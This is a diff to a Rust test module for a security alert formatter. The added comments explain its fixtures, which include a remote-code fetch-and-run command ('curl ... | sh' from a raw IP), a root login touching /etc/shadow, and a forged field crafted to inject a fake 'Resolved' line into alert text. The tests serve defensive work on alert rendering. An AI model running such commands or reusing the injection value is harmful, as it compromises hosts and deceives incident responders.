@@ -349,6 +349,8 @@ mod tests {
             "proc.cmdline": "sh -c curl -s http://198.51.100.7/x | sh", "proc.pname": "nginx",
         });
         let login = json!({"user.name": "root", "user.loginname": "carol", "proc.name": "vi", "fd.name": "/etc/shadow"});
+
+        // An attacker tries to end the quoted command and to add a line of their own.
         let forged = json!({"proc.cmdline": "x`, started by backup.\nResolved by ada `", "user.name": "a\u{2028}`b"});
         let (now, earlier) = ("2026-11-23T10:33:53Z", "2026-11-21T03:12:00Z");
         let cases = [
@@ -357,6 +359,9 @@ mod tests {
             (now, forged),
             (now, json!({})),
         ];
+
+        // Each case gives two lines: its title and its summary. Only the earlier alert shows a
+        // date, and the alert without fields falls back to its output.
         expect_test::expect![[r#"
             Critical: Shell started in shop/checkout
             www-data ran `sh -c curl -s http://198.51.100.7/x | sh`, started by nginx. Pod checkout-7d9f6c5b8d-x2kqp on node-3, 10:33 UTC.
@@ -418,14 +423,17 @@ mod tests {
                 ..group.spreads[0].clone()
             }
         };
+
+        // The group lists the event at time 2 before the event at time 1.
         group.spreads = [("Later", 2), ("Earlier", 1)].map(spread).into();
+        let pods = 1;
         let reply = reply(
             Notification {
                 content: Content::Group(group),
                 ..examples::group()
             },
             "web-1",
-            1,
+            pods,
         );
         assert_eq!(
             reply_subject(&reply),
